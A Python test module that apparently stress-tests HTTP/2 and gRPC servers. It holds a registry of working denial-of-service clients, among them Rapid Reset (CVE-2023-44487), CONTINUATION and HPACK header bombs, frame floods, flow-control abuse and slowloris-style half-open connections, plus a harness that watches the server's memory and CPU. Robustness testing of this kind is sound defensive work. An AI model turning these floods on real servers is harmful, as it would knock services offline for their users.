"""Hostile clients to test any HTTP/2 server with.

`ATTACKS` maps a name to a coroutine function ``attack(host, port)``. Each attack makes as many connections as
it needs, and returns when it is done or the server has disconnected it. It raises `TimeoutError` if the
server hangs. The caller checks that the server's memory stays within limits and that it still serves other
clients: see `siege`."""

from __future__ import annotations

import asyncio
import contextlib
import os
import random
import struct
from collections.abc import AsyncIterator, Awaitable, Callable, Iterator
from functools import partial
from pathlib import Path

from oarlock.rpc.grpc import Channel
from oarlock.rpc.http2 import frames
from oarlock.rpc.http2.frames import frame
from oarlock.rpc.http2.hpack import encode_stateless

PATIENCE = 60.0
"""Seconds within which the server must react to one step of an attack."""
_TOGETHER = 50
"""Requests that are sent in one piece."""

Attack = Callable[[str, int], Awaitable[None]]
ATTACKS: dict[str, Attack] = {}

HELLO = frames.PREFACE + frames.settings({})


def attack(function: Attack) -> Attack:
    """Register a function in `ATTACKS`."""
    ATTACKS[function.__name__] = function
    return function


def request_block(path: bytes = b"/t.T/Echo", *extra: tuple[bytes, bytes]) -> bytes:
    """Encode the headers of a gRPC call."""
    return encode_stateless(
        [
            (b":method", b"POST"),
            (b":scheme", b"http"),
            (b":path", path),
            (b":authority", b"localhost"),
            (b"content-type", b"application/grpc"),
            (b"te", b"trailers"),
            *extra,
        ]
    )


BLOCK = request_block()


class Enemy:
    """One hostile connection."""

    def __init__(self, reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
        self.reader = reader
        self.writer = writer

    async def send(self, data: bytes, *, reading: bool = True) -> bool:
        """Send data. Return False if the server has closed the connection.

        Answers are read and dropped meanwhile, unless ``reading`` is False."""
        step = 1 << 16
        answers = asyncio.ensure_future(self._drop_answers()) if reading else None
        try:
            for start in range(0, len(data), step):
                self.writer.write(data[start : start + step])
                await asyncio.wait_for(self.writer.drain(), PATIENCE)
                await asyncio.sleep(0)  # let other tasks run, even if there is room to send
                if self.reader.at_eof():
                    return False
        except ConnectionError:
            return False
        finally:
            if answers is not None:
                answers.cancel()
                await asyncio.wait([answers])
        return True

    async def send_for_streams(
        self, count: int, make: Callable[[int], bytes], *, reading: bool = True
    ) -> None:
        """Send ``make(stream_id)`` for ``count`` new streams, until the server closes the connection."""
        ids = range(1, 2 * count, 2)
        for first in range(0, count, _TOGETHER):
            if not await self.send(b"".join(map(make, ids[first : first + _TOGETHER])), reading=reading):
                return

    async def _drop_answers(self) -> None:
        with contextlib.suppress(ConnectionError):
            while await self.reader.read(1 << 16):
                pass

    async def thrown_out(self) -> bytes:
        """Read until the server closes the connection. Return the last data."""
        said = b""

        async def read() -> bytes:
            nonlocal said
            with contextlib.suppress(ConnectionError):
                while data := await self.reader.read(1 << 16):
                    said = (said + data)[-4096:]
            return said

        return await asyncio.wait_for(read(), PATIENCE)


def whole_request(body: bytes, stream_id: int) -> bytes:
    """Return the frames of a unary request."""
    return frames.headers(stream_id, BLOCK, end_stream=False) + frame(frames.DATA, 1, stream_id, body)


@contextlib.asynccontextmanager
async def enemy(host: str, port: int, hello: bytes = HELLO) -> AsyncIterator[Enemy]:
    """Open a connection that first sends ``hello``, and close it at the end."""
    reader, writer = await asyncio.wait_for(asyncio.open_connection(host, port), PATIENCE)
    writer.write(hello)
    try:
        yield Enemy(reader, writer)
    finally:
        writer.transport.abort()
        with contextlib.suppress(Exception):
            await writer.wait_closed()


# Invalid data


@attack
async def random_bytes(host: str, port: int) -> None:
    """Send random bytes that belong to no protocol."""
    source = random.Random(1)
    for size in (1, 10, 24, 1000, 100_000) * 6:
        async with enemy(host, port, b"") as one:
            if await one.send(source.randbytes(size)):
                with contextlib.suppress(OSError):  # it was thrown out already
                    one.writer.write_eof()
                await one.thrown_out()


@attack
async def random_frames(host: str, port: int) -> None:
    """Send valid frames with random types, flags, streams and payloads, until the server disconnects us."""
    source = random.Random(2)
    for _ in range(40):
        async with enemy(host, port) as one:
            for _ in range(50):
                payload = source.randbytes(source.choice((0, 4, 5, 8, 100)))
                nonsense = frame(source.randrange(12), source.randrange(256), source.randrange(8), payload)
                if not await one.send(nonsense):
                    break


@attack
async def oversized_frame(host: str, port: int) -> None:
    """Send a frame of 16 MiB."""
    async with enemy(host, port) as one:
        await one.send(struct.pack(">HBBBI", 0xFFFF, 0xFF, 0, 0, 1) + bytes(1 << 24))
        await one.thrown_out()


# Headers


@attack
async def oversized_headers(host: str, port: int) -> None:
    """Send a megabyte of header fields in one request."""
    fields = encode_stateless([(b"x-%d" % number, b"v" * 8000) for number in range(130)])
    async with enemy(host, port) as one:
        await one.send(frames.headers(1, request_block() + fields, end_stream=False))
        await one.thrown_out()


@attack
async def continuation_flood(host: str, port: int) -> None:
    """Send a header block that never ends, first with large frames, then with many empty ones."""
    for piece in (b"\0\x01a\x01b" * 2000, b""):
        async with enemy(host, port) as one:
            await one.send(
                frame(frames.HEADERS, 0, 1, b"") + frame(frames.CONTINUATION, 0, 1, piece) * 20_000
            )
            await one.thrown_out()


@attack
async def header_bomb(host: str, port: int) -> None:
    """Put one large entry into the dynamic table, then send thousands of one-byte references to it."""
    entry = b"\x40\x01a" + b"\x7f\xa1\x1e" + b"v" * 4000
    async with enemy(host, port) as one:
        await one.send(frames.headers(1, request_block() + entry, end_stream=False))
        for number in range(200):
            bomb = frames.headers(3 + 2 * number, request_block() + b"\xbe" * 16_000, end_stream=False)
            if not await one.send(bomb):
                break


# Streams


def streams(count: int, *, reset: bool = False, end: bool = False) -> bytes:
    """Encode ``count`` requests, and optionally cancel each at once."""
    out = []
    for stream_id in range(1, 2 * count, 2):
        out.append(frames.headers(stream_id, BLOCK, end_stream=end))
        if reset:
            out.append(frames.reset(stream_id, 8))
    return b"".join(out)


@attack
async def abandoned_streams(host: str, port: int) -> None:
    """Open more streams than allowed and leave them open, on one connection after the other."""
    flood = streams(20_000)
    for _ in range(10):
        async with enemy(host, port) as one:
            await one.send(flood)
            await one.thrown_out()


@attack
async def rapid_reset(host: str, port: int) -> None:
    """Cancel requests as soon as they are made (CVE-2023-44487)."""
    flood = streams(20_000, reset=True)
    for _ in range(5):
        async with enemy(host, port) as one:
            await one.send(flood)
            await one.thrown_out()


# Frames that carry nothing


def floods() -> Iterator[tuple[str, bytes]]:
    """Yield the name and one frame of each kind of flood."""
    yield "ping_flood", frames.ping(b"12345678")
    yield "settings_flood", frames.settings({frames.SETTINGS_INITIAL_WINDOW_SIZE: 65_535})
    yield "settings_ack_flood", frames.SETTINGS_ACK
    yield "priority_flood", frame(frames.PRIORITY, 0, 1, b"\0\0\0\x03\x10")
    yield "empty_data_flood", frame(frames.DATA, 0, 1)
    yield "padding_flood", frame(frames.DATA, frames.PADDED, 1, b"\x10" + bytes(16))
    yield "window_update_flood", frames.window_update(1, 1)
    yield "reset_of_closed_flood", frames.reset(3, 8)
    yield "unknown_type_flood", frame(0x7B, 0, 1, b"?")


def _flood(one_frame: bytes, *, reading: bool) -> Attack:
    async def run(host: str, port: int) -> None:
        opening = frames.headers(1, BLOCK, end_stream=False) + frames.headers(3, BLOCK, end_stream=False)
        opening += frames.reset(3, 8)
        async with enemy(host, port) as one:
            await one.send(opening)
            if await one.send(one_frame * 100_000, reading=reading):
                await one.thrown_out()

    return run


for _name, _frame in floods():
    ATTACKS[_name] = _flood(_frame, reading=True)
ATTACKS["ping_flood_unread"] = _flood(frames.ping(b"12345678"), reading=False)


# Flow control


@attack
async def window_overflow(host: str, port: int) -> None:
    """Raise windows above 2^31-1, on a stream and on the connection."""
    async with enemy(host, port) as one:
        await one.send(frames.headers(1, BLOCK, end_stream=False) + frames.window_update(1, 0x7FFFFFFF))
        await one.send(frames.window_update(0, 0x7FFFFFFF))
        await one.thrown_out()


@attack
async def window_ignored(host: str, port: int) -> None:
    """Send bodies without regard to the server's windows."""
    async with enemy(host, port) as one:
        body = b"".join(frame(frames.DATA, 0, 1, bytes(16_000)) for _ in range(4000))
        await one.send(frames.headers(1, BLOCK, end_stream=False) + body)


@attack
async def unfinished_messages(host: str, port: int) -> None:
    """Start two thousand requests of two megabytes, and complete none of them."""
    prefix = b"\0" + (2_000_000).to_bytes(4, "big")

    def begin(stream_id: int) -> bytes:
        opening = frames.headers(stream_id, BLOCK, end_stream=False)
        piece = frame(frames.DATA, 0, stream_id, prefix + bytes(16_000))
        return opening + piece + frame(frames.DATA, 0, stream_id, bytes(16_000)) * 4

    async with enemy(host, port) as one:
        await one.send_for_streams(2000, begin)


@attack
async def closed_windows(host: str, port: int) -> None:
    """Request thousands of answers with a window of zero, so that none can be sent."""
    zero = frames.settings({frames.SETTINGS_INITIAL_WINDOW_SIZE: 0})
    body = b"\0" + (16_000).to_bytes(4, "big") + bytes(16_000)
    async with enemy(host, port, frames.PREFACE + zero) as one:
        await one.send_for_streams(6000, partial(whole_request, body))


@attack
async def window_by_the_byte(host: str, port: int) -> None:
    """Read large answers one byte at a time."""
    zero = frames.settings({frames.SETTINGS_INITIAL_WINDOW_SIZE: 0})
    body = b"\0" + (16_000).to_bytes(4, "big") + bytes(16_000)
    async with enemy(host, port, frames.PREFACE + zero) as one:
        for stream_id in range(1, 200, 2):
            await one.send(
                frames.headers(stream_id, BLOCK, end_stream=False) + frame(frames.DATA, 1, stream_id, body)
            )
        if await one.send(b"".join(frames.window_update(1 + 2 * (n % 100), 1) for n in range(100_000))):
            await one.thrown_out()


@attack
async def window_see_saw(host: str, port: int) -> None:
    """Move the windows of two thousand waiting streams up and down with SETTINGS."""
    body = b"\0" + (100).to_bytes(4, "big") + bytes(100)
    up, down = (frames.settings({frames.SETTINGS_INITIAL_WINDOW_SIZE: size}) for size in (1, 0))
    async with enemy(host, port, frames.PREFACE + down) as one:
        asks = [
            frames.headers(stream_id, BLOCK, end_stream=False) + frame(frames.DATA, 1, stream_id, body)
            for stream_id in range(1, 4000, 2)
        ]
        await one.send(b"".join(asks))
        if await one.send((up + down) * 10_000):
            await one.thrown_out()


@attack
async def never_reads(host: str, port: int) -> None:
    """Open all windows and request everything, but never read from the socket."""
    hello = frames.PREFACE + frames.settings({4: 0x7FFFFFFF}) + frames.window_update(0, 0x7FFF0000 - 65_535)
    body = b"\0" + (16_000).to_bytes(4, "big") + bytes(16_000)
    reader, writer = await asyncio.open_connection(host, port, limit=1)
    writer.write(hello)
    one = Enemy(reader, writer)
    try:
        await one.send_for_streams(10_000, partial(whole_request, body), reading=False)
    except TimeoutError:
        pass  # the server may stop reading from us
    finally:
        writer.transport.abort()


# Half-open and slow


@contextlib.asynccontextmanager
async def half_open(host: str, port: int, count: int = 50) -> AsyncIterator[list[Enemy]]:
    """Open connections that stop in the middle of every possible step."""
    beginnings = [
        b"",
        frames.PREFACE[:10],
        frames.PREFACE,
        HELLO + frames.headers(1, BLOCK, end_stream=False)[:20],
        HELLO + frame(frames.HEADERS, 0, 1, BLOCK),
        b"GET /health HT",
        b"GET /health HTTP/1.1\r\nHost: x\r\nx: ",
        b"POST / HTTP/1.1\r\nHost: x\r\nContent-Length: 9\r\n\r\nhalf",
        b"POST / HTTP/1.1\r\nHost: x\r\nTransfer-Encoding: chunked\r\n\r\n5\r\nhalf",
    ]
    async with contextlib.AsyncExitStack() as stack:
        yield [
            await stack.enter_async_context(enemy(host, port, beginnings[number % len(beginnings)]))
            for number in range(count)
        ]


@attack
async def many_half_open(host: str, port: int) -> None:
    """Open hundreds of connections that start something and then stay silent."""
    async with half_open(host, port, 300):
        await asyncio.sleep(0.2)


@attack
async def byte_by_byte(host: str, port: int) -> None:
    """Send a valid request in pieces of one byte. The server must accept it."""
    whole = HELLO + frames.headers(1, BLOCK, end_stream=False) + frame(frames.DATA, 1, 1, b"\0\0\0\0\x01x")
    async with enemy(host, port, b"") as one:
        for byte in whole:
            if not await one.send(bytes([byte])):
                raise AssertionError("thrown out for being slow")


# HTTP/1.1


@attack
async def http1_bodies_without_end(host: str, port: int) -> None:
    """Send endless bodies in large chunks and in tiny ones, for as long as the server accepts them."""
    head = b"POST / HTTP/1.1\r\nHost: x\r\nTransfer-Encoding: chunked\r\n\r\n"
    for chunks in (b"10000\r\n" + bytes(0x10000) + b"\r\n", b"1\r\nx\r\n" * 10_000):
        async with enemy(host, port, head) as one:
            for _ in range(1000):
                if not await one.send(chunks):
                    break
            else:
                raise AssertionError("a body of any length is taken")


@attack
async def http1_requests_whose_answers_nobody_reads(host: str, port: int) -> None:
    """Send a huge number of requests without reading the answers."""
    async with enemy(host, port, b"") as one:
        with contextlib.suppress(TimeoutError):
            await one.send(b"GET / HTTP/1.1\r\nHost: x\r\n\r\n" * 200_000, reading=False)


# Observing the server


def resident_bytes(pid: int) -> int:
    """Return the memory that a process uses."""
    for line in Path(f"/proc/{pid}/status").read_text().splitlines():
        if line.startswith("VmRSS:"):
            return int(line.split()[1]) * 1024
    raise AssertionError(f"process {pid} has no memory")


def worked_seconds(pid: int) -> float:
    """Return the processor time that a process has used since its start."""
    fields = Path(f"/proc/{pid}/stat").read_text().rpartition(")")[2].split()
    return (int(fields[11]) + int(fields[12])) / os.sysconf("SC_CLK_TCK")


class Report:
    """How the server behaved during a siege."""

    served = 0
    """Number of the healthy client's calls that were answered during the attack."""
    slowest = 0.0
    """Processor time in seconds that the server used during the slowest of these calls. The elapsed time
    would include waiting for a busy machine."""
    peak = 0
    """Largest memory of the server during the attack, in bytes."""


async def siege(
    name: str,
    host: str,
    port: int,
    *,
    pid: int,
    method: str = "/t.T/Echo",
    message: bytes = b"hello",
) -> Report:
    """Run one attack while a healthy client keeps calling ``method``.

    Raises:
        RpcError: the healthy client was not served.
        TimeoutError: the server neither answered nor closed the connection.
    """
    report = Report()
    channel = Channel(host, port)
    await channel.connect(PATIENCE)
    running = asyncio.ensure_future(ATTACKS[name](host, port))
    while True:
        last = running.done()  # make at least one call after the attack
        before = worked_seconds(pid)
        await channel.unary(method, message, timeout=PATIENCE)
        report.slowest = max(report.slowest, worked_seconds(pid) - before)
        report.served += 1
        report.peak = max(report.peak, resident_bytes(pid))
        if last:
            break
        await asyncio.wait([running], timeout=0.01)
    await channel.close()
    await running
    return report
